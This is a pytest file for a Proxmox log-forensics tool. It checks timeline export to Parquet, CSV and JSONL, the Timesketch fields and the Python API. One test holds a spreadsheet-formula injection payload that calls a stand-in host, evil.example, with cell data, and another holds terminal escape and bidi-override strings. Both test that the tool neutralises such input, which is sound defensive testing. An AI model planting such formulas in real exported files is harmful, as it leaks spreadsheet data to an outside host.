"""Every format contains the same rows, and the Python API exposes them for a case."""

import csv
import datetime as dt
import io
import json
import subprocess
import sys
from pathlib import Path

import pyarrow as pa
import pyarrow.parquet as pq
import pytest
import row_by_row
from hypothesis import given
from hypothesis import strategies as st

import pveforensics
from pveforensics.errors import UsageError
from pveforensics.model import Event, Evidence
from pveforensics.rulepack import load_pack
from pveforensics.timebase import Instant, TimeBasis
from pveforensics.timeline import tables
from pveforensics.timeline.files import NOT_A_TIME, text_lines, writer_for
from pveforensics.timeline.line_parts import message_of
from pveforensics.timeline.notation import TextStyle
from pveforensics.timeline.selection import RowSelection, TimelineRequest
from pveforensics.timeline.stream import open_timeline
from pveforensics.timeline.tables import content

PACK = load_pack()
AT = Instant(1_773_450_000_123_456, 1_000_000, TimeBasis.YEAR_INFERRED)


@pytest.fixture
def bundle(scenarios):
    return str(scenarios / "isolated-node-fenced" / "bundle")


def event(kind="quorum_lost", at=AT, text="2026-03-14T01:00:00+00:00 alpha corosync[15]: [QUORUM] lost", **more):
    return Event(
        kind, "alpha", at, evidence=(Evidence("alpha/syslog", 7, "alpha", text, at=at),), program="corosync", **more
    )


EVENTS = [
    event(),
    event(fields={"a": "ü\n", "b": '"'}, count=3, last=Instant(AT.us + 5)),
    event(text="2026-03-14T01:00:00+00:00 alpha x: tab\there, \x1b[31mred, \udcff and a \u202e comma"),
    event(at=None, text="nothing says when"),
]


def written(suffix, schema, batches):
    file = io.BytesIO()
    writer_for("x" + suffix)(file, schema, batches)
    return file.getvalue()


def all_formats(schema, batches):
    parquet = pq.read_table(io.BytesIO(written(".parquet", schema, batches)))
    rows = list(csv.DictReader(io.StringIO(written(".csv", schema, batches).decode())))
    objects = [json.loads(line) for line in written(".jsonl", schema, batches).splitlines()]
    return [row for batch in parquet.to_batches() for row in row_by_row.rows_as_values(batch)], rows, objects


def shown(batches, nodes, **more):
    return [
        line + "\n"
        for some in text_lines(batches, TextStyle(nodes, **more))
        for line in bytes(some).decode().split("\n")[:-1]
    ]


def moment(text):
    return round(dt.datetime.fromisoformat(text).timestamp() * 1e6) if text else None


@pytest.mark.parametrize("every_line", [False, True])
def test_parquet_csv_and_jsonl_contain_the_same_rows(every_line, bundle):
    with open_timeline([bundle], PACK, TimelineRequest(every_line)) as stream:
        batches = list(stream.batches)
    told = [row for batch in batches for row in row_by_row.rows_as_values(batch)]
    parquet, rows, objects = all_formats(stream.schema, batches)
    assert len(told) > 100
    assert parquet == told
    for row, plain, one in zip(told, rows, objects, strict=True):
        assert moment(plain["time"]) == moment(one["time"]) == row["time"]
        for name in ("basis", "node", "kind", "program", "message", "path"):
            assert plain[name] == one.get(name, "") == (row[name] or "")
        assert int(plain["line"]) == one["line"] == row["line"]
    assert [row["time"] for row in told] == sorted(row["time"] for row in told)
    text = shown(batches, stream.nodes)
    assert text == row_by_row.text(batches, stream.nodes)
    assert shown(batches, stream.nodes, colour=True) == row_by_row.text(batches, stream.nodes, colour=True)
    assert written(".jsonl", stream.schema, batches) == row_by_row.jsonl(batches)
    assert [line[18:24] for line in text[:40]] == [Instant(row["time"]).iso()[17:23] for row in told[:40]]


def test_rows_of_timesketch_have_what_it_demands():
    objects = all_formats(tables.EVENTS, list(tables.event_batches(EVENTS)))[2]
    for row in objects:
        assert {"message", "datetime", "timestamp_desc"} <= set(row)
        assert dt.datetime.fromisoformat(row["datetime"]).utcoffset() == dt.timedelta()
    assert objects[0]["datetime"] == "2026-03-14T01:00:00.123456+00:00"
    assert objects[0]["timestamp_desc"] == "Time logged (year inferred)"
    assert objects[1]["fields"] == {"a": "ü\n", "b": '"'}
    assert (objects[3]["datetime"], objects[3]["timestamp_desc"], objects[3]["time"]) == (
        NOT_A_TIME,
        "Not a time",
        None,
    )


def test_parquet_has_the_columns_and_types_that_are_documented():
    told = pq.ParquetFile(io.BytesIO(written(".parquet", tables.EVENTS, list(tables.event_batches(EVENTS)))))
    assert told.schema_arrow.field("time").type == pa.timestamp("us", "UTC")
    assert pa.types.is_dictionary(told.schema_arrow.field("node").type)
    assert {told.metadata.row_group(0).column(place).compression for place in range(told.metadata.num_columns)} == {
        "ZSTD"
    }
    assert told.metadata.row_group(0).column(0).statistics.has_min_max  # readers pass over row groups of other times
    page = (Path(__file__).parents[3] / "docs/reference/timeline.md").read_text()
    for name in dict.fromkeys((*tables.EVENTS.names, *tables.LINES.names)):
        assert f"| `{name}` |" in page


@pytest.mark.parametrize("begin", ["=", "+", "-", "@"])
def test_a_spreadsheet_computes_no_text(begin):
    text = f'{begin}HYPERLINK("http://evil.example/?"&A1,"details")'
    hostile = event(kind=text, text=f"2026-03-14T01:00:00+00:00 alpha x: {text}", count=3)
    row = next(csv.DictReader(io.StringIO(written(".csv", tables.EVENTS, tables.event_batches([hostile])).decode())))
    assert row["kind"] == row["message"] == f"'{text}"
    assert (row["count"], row["node"]) == ("3", "alpha")


def test_no_rows_are_empty_files_with_their_columns():
    parquet, rows, objects = all_formats(tables.LINES, [])
    assert (parquet, rows, objects) == ([], [], [])
    assert pq.read_schema(io.BytesIO(written(".parquet", tables.LINES, []))).names == tables.LINES.names
    assert written(".csv", tables.LINES, []).count(b"\n") == 1


def test_a_terminal_obeys_nothing_that_a_log_says():
    hostile = shown(tables.event_batches(EVENTS), ["alpha"])
    assert len(hostile) == 4
    for line in hostile:
        assert line.endswith("\n")
        assert all(char.isprintable() for char in line[:-1])
    assert "\\x1b[31mred, \\udcff and a \\u202e comma" in hostile[2]
    assert hostile[0].startswith("14 Mar 2026 01:00:00.123 UTC y alpha  quorum_lost  corosync: [QUORUM] lost")
    assert hostile[1].rstrip().endswith("(× 3)")
    assert hostile[3].startswith("(no time)")
    assert "\x1b" in "".join(shown(tables.event_batches(EVENTS), ["alpha"], colour=True))


def test_the_message_follows_the_line_header():
    assert message_of("Mar 14 01:00:00 alpha kernel: [    1.5] x") == "[    1.5] x"
    assert message_of("Mar 14 01:00:00 alpha kernel: [    1.500000] x") == "[    1.500000] x"
    assert message_of("{ no json") == "{ no json"
    assert message_of("") == ""


TEXTS = st.text(st.characters(exclude_categories=["Cs"]), max_size=20)
MOMENTS = st.one_of(st.none(), st.integers(-(1 << 47), 1 << 52), st.integers(AT.us, AT.us + 3_000_000))


@given(
    st.lists(st.tuples(MOMENTS, TEXTS, st.integers(0, 99), st.sampled_from([1e-06, 1.0, 300.000001])), max_size=30),
    st.integers(0, 9),
)
def test_any_rows_are_written_as_row_by_row(rows, skipped):
    words = lambda values: pa.array(values, pa.string()).dictionary_encode()  # noqa: E731 - used eight times below
    times, texts, numbers, errors = ([row[column] for row in rows] for column in range(4))
    columns = [
        pa.array(times, tables.TIME),
        words(
            [
                ("stated", "aligned", "year inferred")[number % 3] if at is not None else None
                for at, number in zip(times, numbers, strict=True)
            ]
        ),
        pa.array([error if at is not None else None for at, error in zip(times, errors, strict=True)], pa.float64()),
        words([str(number) for number in numbers]),
        words([f"kind_{len(text)}" if text else None for text in texts]),
        words([text or None for text in texts]),
        pa.array([number if number % 2 else None for number in numbers], pa.uint32()),
        pa.array(texts, pa.string()),
        words([f"{text}/x" for text in texts]),
        pa.array(numbers, pa.int64()),
    ]
    batch = pa.RecordBatch.from_arrays(columns, schema=tables.LINES).slice(skipped)
    assert written(".jsonl", tables.LINES, [batch]) == row_by_row.jsonl([batch])
    assert shown([batch], ["7", "8"], colour=True) == row_by_row.text([batch], ["7", "8"], colour=True)


@pytest.mark.parametrize("strings", [[], ["", ""]])
def test_strings_without_a_byte_have_no_content(strings):
    assert bytes(content(pa.array(strings, pa.string()))) == b""
    assert bytes(content(pa.array(["a", *strings, "b"]).slice(1, len(strings)))) == b""


def test_a_window_that_begins_within_a_storm_holds_it():
    storm = event(count=9, last=Instant(AT.us + 50))
    assert RowSelection(since=AT.us + 50).has_event(storm)
    assert not RowSelection(since=AT.us + 51).has_event(storm)
    assert not RowSelection(until=AT.us - 1).has_event(storm)


def test_an_unknown_suffix_is_reported():
    with pytest.raises(UsageError, match=r"must end in \.parquet, \.csv or \.jsonl"):
        writer_for("x.xlsx")


def test_the_python_api_returns_a_case_and_its_timeline(bundle):
    case = pveforensics.analyze(Path(bundle))
    table = pveforensics.timeline.to_arrow(case)
    assert table.schema == tables.EVENTS
    assert table.column("event").to_pylist() == [each.id for each in case.events]
    frame = pveforensics.timeline.to_pandas(case)
    assert len(frame) == len(case.events)
    assert str(frame.dtypes["time"]) == "datetime64[us, UTC]"
    assert frame["time"].is_monotonic_increasing
    with pytest.raises(AttributeError):
        pveforensics.nothing  # noqa: B018


def test_importing_the_package_loads_nothing_heavy():
    code = "import sys, pveforensics; print({'numpy', 'pyarrow', 'pandas', 'yaml', 'pveforensics.pipeline'} & set(sys.modules))"
    assert subprocess.run([sys.executable, "-c", code], capture_output=True, text=True, check=True).stdout == "set()\n"
    code = "import sys, pveforensics.timeline; print({'numpy', 'pyarrow', 'pandas'} & set(sys.modules))"
    assert subprocess.run([sys.executable, "-c", code], capture_output=True, text=True, check=True).stdout == "set()\n"
